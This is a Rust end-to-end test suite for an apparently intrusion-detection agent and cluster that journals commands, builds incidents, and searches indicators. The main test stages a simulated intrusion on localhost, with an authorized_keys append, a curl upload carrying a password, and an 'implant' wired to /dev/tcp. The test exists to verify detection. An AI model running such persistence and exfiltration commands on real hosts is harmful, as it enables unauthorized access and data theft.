//! End-to-end journal tests with real programs, agents and a cluster.

#![expect(clippy::unwrap_used, reason = "tests panic on errors")]

use std::fs;
use std::net::TcpListener;
use std::path::Path;
use std::process::Command;
use std::time::Duration;

use serde_json::{Value, json};
use tiercel_tests::harness::{Scope, SmallDisk, get, metric_sum, skip, system_program, wait_for};

use crate::containers::engine::Engine;
use crate::containers::image;
use crate::fleet::{Fleet, TIMEOUT, column};

const PASSWORD: &str = "planted-7Hq2";

impl Fleet {
    /// Waits until `member` lists the journal entry for `command` in the incident, and returns the
    /// incident details.
    #[track_caller]
    fn wait_for_command(&self, member: usize, id: &str, command: &str) -> Value {
        let details = || {
            self.cluster
                .get(member, &format!("/api/v1/incidents/{id}"))
                .ok()
        };

        // A command that triggered an alert is listed before its journal entry arrives. Only the
        // journal entry sets `program`.
        let is_match = |entry: &Value| entry["command"] == command && entry["program"] != "";
        let details_with_command = || {
            details().filter(|incident| {
                incident["activity"]["commands"]
                    .as_array()
                    .unwrap()
                    .iter()
                    .any(is_match)
            })
        };
        wait_for(command, TIMEOUT, details_with_command)
            .unwrap_or_else(|_| panic!("{command}: {:#?}", details()))
    }

    /// Retries a journal search until the result's summary starts with `summary`.
    #[track_caller]
    pub(crate) fn search_until(&self, text: &str, summary: &str) -> Value {
        let request = json!({ "text": text });
        let search = || {
            self.cluster
                .post(0, "/api/v1/activity/search", &request)
                .ok()
        };

        // Wait between attempts, because agents rate-limit searches.
        let matching_result = || {
            std::thread::sleep(Duration::from_millis(300));
            search().filter(|result| result["summary"].as_str().unwrap().starts_with(summary))
        };
        wait_for(summary, TIMEOUT, matching_result)
            .unwrap_or_else(|_| panic!("{summary}: {:#?}", search()))
    }
}

fn commands(details: &Value) -> Vec<&str> {
    column(&details["activity"]["commands"], "command")
}

fn find_command<'a>(details: &'a Value, text: &str) -> &'a Value {
    let index = commands(details).iter().position(|line| *line == text);
    &details["activity"]["commands"][index.unwrap()]
}

#[track_caller]
fn assert_in_order(text: &str, expected: &[String]) {
    let mut rest = text;
    for part in expected {
        let found = rest.split_once(part.as_str());
        rest = found
            .unwrap_or_else(|| panic!("`{part}` is missing or out of order in {text}"))
            .1;
    }
}

#[test]
fn incident_activity_survives_node_loss_and_member_replacement() {
    let Some(mut fleet) = Fleet::start("journal-intrusion", 3) else {
        return;
    };
    let mut web = fleet.start_node("web", 1, json!({}));
    let database = fleet.start_node("database", 2, json!({}));
    let server = TcpListener::bind("127.0.0.1:0").unwrap();
    let port = server.local_addr().unwrap().port();

    // Create the implant's binary, and first run it on `database` under a name that doesn't match
    // any rule.
    let program = [
        fs::read("/bin/sleep").unwrap(),
        b"unique to this test".to_vec(),
    ]
    .concat();
    fs::write(fleet.scratch.join("program"), program).unwrap();
    fleet.run(&database, "install program renamed; ./renamed 0.2");

    // The twentieth command, `true alarm`, is the first to trigger an alert. The implant holds a
    // connection open. If the test fails to kill the implant, it exits after 300 seconds.
    let filler_commands =
        |numbers: std::ops::Range<u32>| numbers.map(|number| format!("sleep 0.0{number}"));
    let mut expected = Vec::from_iter(filler_commands(10..24));
    expected.extend(
        [
            "mkdir .ssh",
            "cp program .ssh/id_rsa",
            "wc .ssh/id_rsa",
            "ls absent",
            "install program implant",
            "true alarm",
            "curl -s -u deploy:*** --max-time 0.2 http://127.0.0.1:PORT/upload",
        ]
        .map(|line| line.replace("PORT", &port.to_string())),
    );
    expected.extend(filler_commands(30..38));
    expected.push("implant 300".to_owned());

    let script = expected
        .join("\n")
        .replace("***", PASSWORD)
        .replace("true alarm", "/bin/true alarm");
    let start_implant = format!(
        "echo key >>/proc/self/cwd/.ssh/authorized_keys
         ./implant 300 <>/dev/tcp/127.0.0.1/{port} >&- 2>&- & echo $! >pid"
    );
    fleet.run(&web, &script.replace("implant 300", &start_implant));
    let id = fleet.wait_for_incident("web");
    let details = fleet.wait_for_command(0, &id, "implant 300");

    // The incident lists every command, including those that didn't trigger alerts.
    assert_eq!(expected.len(), 30);
    assert_in_order(&commands(&details).join("\n"), &expected);
    assert_eq!(
        find_command(&details, "ls absent")["failure"],
        "exit status 2"
    );
    assert_eq!(find_command(&details, "true alarm")["findings"], json!([0]));
    assert_eq!(
        find_command(&details, &expected[20])["connections"],
        json!([format!("127.0.0.1:{port}")])
    );

    // The script shares its origin with this test, which started before the agent. The activity may
    // therefore have gaps, but only for the time when the agent wasn't running.
    let gaps = details["activity"]["gaps"].as_array().unwrap();
    assert!(gaps.iter().all(|gap| {
        gap.as_str()
            .unwrap()
            .ends_with("the agent was not running.")
    }));

    // The incident lists the files that need cleanup. The `pid` file may or may not follow yet.
    let path = |name: &str| fleet.scratch.join(name).display().to_string();
    let cleanup = &details["activity"]["cleanup"];
    assert_eq!(column(cleanup, "kind")[..3], ["key", "program", "secret"]);
    assert_eq!(
        column(cleanup, "path")[..3],
        [".ssh/authorized_keys", "implant", ".ssh/id_rsa"].map(path)
    );

    // The implant's hash is an indicator, and searching for it finds the renamed copy on
    // `database`. That host has no incident, so it hasn't uploaded any journal entries.
    let mut indicators = details["activity"]["indicators"].as_array().unwrap().iter();
    let hash = indicators
        .find(|indicator| indicator["source"] == path("implant"))
        .unwrap();
    let output = Command::new("sha256sum")
        .arg(path("program"))
        .output()
        .unwrap();
    let sha256 = String::from_utf8_lossy(&output.stdout[..64]).into_owned();
    assert_eq!(
        (&hash["value"], &hash["routine"]),
        (&json!(sha256), &json!(false))
    );

    let found = fleet.search_until(&sha256, "found on 2 hosts; searched 2 of 2 hosts back to ");
    let renamed = format!("renamed 0.2 → {}", path("renamed"));
    assert_eq!(column(&found["matches"], "activity")[0], renamed);
    assert!(
        fleet
            .ctl(&["activity", "search", &sha256])
            .contains(&renamed)
    );
    let audit = fleet.cluster.get(0, "/api/v1/audit").unwrap().to_string();
    assert!(audit.contains("search activity") && audit.contains(&sha256));

    let metrics = database.agent.metrics().unwrap();
    assert!(metric_sum(&metrics, "tiercel_agent_journal_entries_total") > 0);
    assert_eq!(
        metric_sum(&metrics, "tiercel_agent_journal_entries_sent_total"),
        0
    );

    // The password doesn't appear in the journal or the activity. Use a journal search to check
    // this, because it also reads the compressed journal files.
    fleet.search_until("deploy:***", "found on 1 host");
    fleet.search_until(PASSWORD, "not found; searched 2 of 2");
    assert!(!details.to_string().contains(PASSWORD));

    // Once `database` has an incident too, the two incidents are related, because both ran a file
    // with the same hash.
    fleet.run(&database, "/bin/true alarm");
    fleet.wait_for_command(0, &fleet.wait_for_incident("database"), "renamed 0.2");
    let related = &fleet.wait_for_command(0, &id, "implant 300")["related"];
    assert_eq!(column(related, "relation"), ["same_indicator"]);

    // The implant is the incident's only running process.
    let processes = format!("/api/v1/incidents/{id}/processes");
    let running = fleet.cluster.get(0, &processes).unwrap();
    assert_eq!(column(&running["processes"], "command"), ["implant 300"]);
    let socket = running["processes"][0]["sockets"][0].as_str().unwrap();
    assert!(
        socket.ends_with(&format!("->127.0.0.1:{port}")),
        "{running}"
    );
    assert_in_order(&fleet.ctl(&["incidents", "show", &id]), &expected);

    let resolved = fleet.ctl(&[
        "incidents",
        "resolve",
        &id,
        "--classification",
        "true_positive",
    ]);
    assert!(
        resolved.contains("warning: still running: implant 300"),
        "{resolved}"
    );
    fleet.run(&database, "kill $(cat pid)");
    let empty_process_list = || {
        fleet
            .cluster
            .get(0, &processes)
            .ok()
            .filter(|response| response["total"] == 0)
    };
    assert_eq!(
        wait_for("the implant to exit", TIMEOUT, empty_process_list).unwrap()["hosts_checked"],
        1
    );

    // An attacker with root access kills the agent on `web` and deletes its journal. The process
    // list and the search must both report the host as missing.
    web.agent.kill().unwrap();
    fs::remove_dir_all(fleet.scratch.join("web/spool")).unwrap();
    let running = fleet.cluster.get(0, &processes).unwrap();
    assert_eq!(column(&running["missing"], "hostname"), ["web"]);
    fleet.search_until(&sha256, "found on 1 host; searched 1 of 2 hosts");

    // Take a snapshot on every member to compact the activity out of the log. The replacement
    // member must then copy the activity from its peers.
    for member in 0..3 {
        fleet
            .cluster
            .post(member, "/api/v1/cluster/snapshot", &json!({}))
            .unwrap();
    }
    fleet.cluster.replace(2, 0, &fleet.pki, TIMEOUT).unwrap();
    let details = fleet.wait_for_command(2, &id, "sleep 0.010");
    assert_in_order(&commands(&details).join("\n"), &expected);

    let export = fleet
        .cluster
        .fetch(2, &format!("/api/v1/incidents/{id}/export"))
        .unwrap();
    assert_in_order(
        &String::from_utf8(export).unwrap().replace('\\', ""),
        &expected,
    );
}

#[test]
fn restarted_agent_resumes_sending_and_reports_gap() {
    let Some(fleet) = Fleet::start("journal-restart", 1) else {
        return;
    };
    let json_file = fleet.scratch.join("journal.jsonl");
    let mut web = fleet.start_node("web", 0, json!({ "json_file": json_file }));
    fleet.run(&web, "uname -r; /bin/true alarm");
    let id = fleet.wait_for_incident("web");
    fleet.wait_for_command(0, &id, "uname -r");

    web.agent.terminate().unwrap();
    web.agent.restart().unwrap();
    fleet.run(&web, "uname -m");
    let details = fleet.wait_for_command(0, &id, "uname -m");
    assert_eq!(find_command(&details, "uname -r")["runs"], 1);
    let gaps = details["activity"]["gaps"].to_string();
    assert!(gaps.contains("the agent was not running"), "{gaps}");

    // The JSON export for SIEMs contains each entry exactly once.
    let lines = fs::read_to_string(json_file).unwrap();
    let entries = lines
        .lines()
        .map(|line| serde_json::from_str::<Value>(line).unwrap());
    let unames = entries
        .filter(|entry| entry["proc.exepath"] == "/usr/bin/uname" && entry["kind"] == "exec");
    assert_eq!(
        column(&unames.collect(), "proc.cmdline"),
        ["uname -r", "uname -m"]
    );
}

#[test]
fn journal_failure_is_reported_and_does_not_block_alerts() {
    let Some(fleet) = Fleet::start("journal-disk", 1) else {
        return;
    };
    let disk = SmallDisk::mount(&fleet.scratch.join("disk"), 2 << 20).unwrap();
    let web = fleet.start_node("web", 0, json!({ "directory": disk.path() }));

    // Triggers alerts until the health report contains `text`. The agent must remain ready.
    let alert_until = |text: &str| {
        let report_with_text = || {
            let before = web.agent.alerts().len();
            fleet.run(&web, "/bin/true alarm");
            wait_for("the alert", TIMEOUT, || {
                (web.agent.alerts().len() > before).then_some(())
            })
            .unwrap();
            get(web.agent.status_address(), "/readyz")
                .ok()
                .filter(|(_, report)| report.contains(text))
        };
        let (status, report) = wait_for(text, TIMEOUT, report_with_text).unwrap();
        assert_eq!(status, 200, "{report}");
    };

    // New commands reach the incident even when the disk is full.
    disk.fill().unwrap();
    alert_until("No space left on device");
    fleet.run(&web, "uname -s");
    fleet.wait_for_command(0, &fleet.wait_for_incident("web"), "uname -s");
    disk.free().unwrap();

    let paused_thread = web.agent.daemon().pause_thread("journal").unwrap();
    alert_until("the journal is stalled");
    drop(paused_thread);

    // With a corrupt segment in the journal, a search warns about gaps and still finds the intact
    // entries.
    fleet.run(&web, "uname -v");
    fleet.search_until("uname -v", "found on 1 host");
    fs::write(disk.path().join("0000000001-quota.segment"), "no record").unwrap();
    let found = fleet.search_until("uname -v", "found on 1 host");
    assert_eq!(
        found["searched"][0]["warnings"],
        json!(["its journal has gaps"])
    );
    alert_until("is corrupt");
}

#[test]
fn container_incident_excludes_commands_from_other_containers() {
    const TEST: &str = "journal-docker";
    if !Path::new(&system_program("dockerd")).exists() {
        return skip(TEST, "dockerd is not installed");
    }
    let Some(fleet) = Fleet::start(TEST, 1) else {
        return;
    };

    // Containers detach from their engine. Become a subreaper to keep them in this test's process
    // tree.
    nix::sys::prctl::set_child_subreaper(true).unwrap();
    let engine = Engine::docker(&fleet.scratch).unwrap();
    if let Err(reason) = engine.prepare(&image::build_layer(&fleet.scratch)) {
        return skip(
            TEST,
            &format!("Docker cannot run a container here: {reason}"),
        );
    }
    let _web = fleet.start_node_with("web", 0, Scope::ProcessTree, |config| {
        config["containers"] = engine.config_section();
        config["containers"]["metadata_timeout"] = "10s".into();
    });

    let run = |name: &str, script: &str| {
        let options = [
            "run",
            "-d",
            "--rm",
            "--stop-timeout=0",
            "--network=none",
            "--name",
            name,
        ];
        let command = [image::IMAGE, "/bin/sh", "-c", script];
        engine.run(&[&options[..], &command[..]].concat()).unwrap();
    };
    run("blog", "/bin/seq 7; exec /bin/sleep 200");
    run("shop", "/bin/seq 1; /bin/true alarm; exec /bin/sleep 300");

    let id = fleet.wait_for_incident("web");
    let details = fleet.wait_for_command(0, &id, "sleep 300");
    let commands = commands(&details);
    assert!(
        commands.ends_with(&["seq 1", "true alarm", "sleep 300"]),
        "{commands:?}"
    );
    assert!(!commands.contains(&"seq 7"), "{commands:?}");

    let processes = format!("/api/v1/incidents/{id}/processes");
    let running = fleet.cluster.get(0, &processes).unwrap();
    assert_eq!(column(&running["processes"], "command"), ["sleep 300"]);

    let found = fleet.search_until("sleep 200", "found on 1 host");
    assert!(
        column(&found["matches"], "origin").contains(&"container blog"),
        "{found:#}"
    );
    engine.run(&["rm", "--force", "blog", "shop"]).unwrap();
}

#[test]
fn incident_reports_disabled_journal() {
    let Some(fleet) = Fleet::start("journal-off", 1) else {
        return;
    };
    let web = fleet.start_node("web", 0, json!({ "enabled": false }));
    fleet.run(&web, "uname -r; /bin/true alarm");

    let path = format!("/api/v1/incidents/{}", fleet.wait_for_incident("web"));
    let details_with_alert = || {
        fleet
            .cluster
            .get(0, &path)
            .ok()
            .filter(|incident| !commands(incident).is_empty())
    };
    let details = wait_for("the alert", TIMEOUT, details_with_alert).unwrap();
    assert_eq!(commands(&details), ["true alarm"]);
    let gaps = details["activity"]["gaps"].to_string();
    assert!(
        gaps.contains("Only commands that triggered an alert are available for web"),
        "{gaps}"
    );

    let found = fleet.search_until("uname", "not found; searched 0 of 1 host");
    assert_eq!(column(&found["missing"], "reason"), ["journal is disabled"]);
    assert!(!fleet.scratch.join("web/spool/journal").exists());
}
